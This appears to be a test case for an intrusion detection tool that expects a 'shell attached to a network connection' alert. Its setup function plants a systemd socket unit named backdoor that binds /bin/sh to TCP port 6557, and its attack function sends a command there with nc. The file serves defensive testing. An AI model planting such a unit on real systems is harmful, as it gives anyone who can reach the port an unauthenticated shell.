# A socket-activated monitoring script that runs once per connection, like the Checkmk agent.
tolerated=Warning

prepare() {
  install /dev/stdin /usr/local/bin/report-state <<'END'
#!/usr/bin/env bash
uname -a
cat /proc/loadavg
timeout 5 ps ax
END
  cat >/etc/systemd/system/state.socket <<'END'
[Socket]
ListenStream=6556
Accept=yes
END
  cat >/etc/systemd/system/state@.service <<'END'
[Service]
ExecStart=/usr/local/bin/report-state
StandardInput=socket
END
  sed 's/6556/6557/' /etc/systemd/system/state.socket >/etc/systemd/system/backdoor.socket
  sed 's,/usr/local/bin/report-state,/bin/sh,' /etc/systemd/system/state@.service \
    >/etc/systemd/system/backdoor@.service
  systemctl daemon-reload
  systemctl start state.socket backdoor.socket
}

work() {
  nc -d server 6556 | grep Linux
}

attack() {
  echo id | nc -N server 6557
}
expected_rules=('Shell attached to a network connection')
